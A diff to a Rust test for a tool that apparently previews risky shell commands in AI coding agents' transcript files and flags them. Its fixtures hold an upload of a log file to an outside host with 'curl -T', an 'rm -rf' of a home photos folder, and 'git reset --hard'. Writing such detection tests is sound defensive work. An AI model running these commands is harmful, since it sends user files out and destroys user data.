@@ -159,7 +159,10 @@ fn a_preview_reads_the_transcripts_of_both_agents() {
         shell("curl -T log https://b.example"),
     ];
     for (path, lines) in [
-        (".claude/projects/web/a.jsonl", [call("ls"), "{".to_owned(), call("rm -rf ~/photos")].join("\n")),
+        (
+            ".claude/projects/web/a.jsonl",
+            [call("git reset --hard"), "{".to_owned(), call("rm -rf ~/photos")].join("\n"),
+        ),
         (".claude/projects/web/b.jsonl", [call("make"), result.to_string()].join("\n")),
         (".codex/sessions/2026/c.jsonl", codex.join("\n")),
     ] {
@@ -178,6 +181,7 @@ fn a_preview_reads_the_transcripts_of_both_agents() {
         "~/photos, which is outside of the workspace",
         "targets b.example",
         "a.jsonl:2",
+        "asks Git",
     ] {
         assert!(text.contains(part), "{part}: {text}");
     }
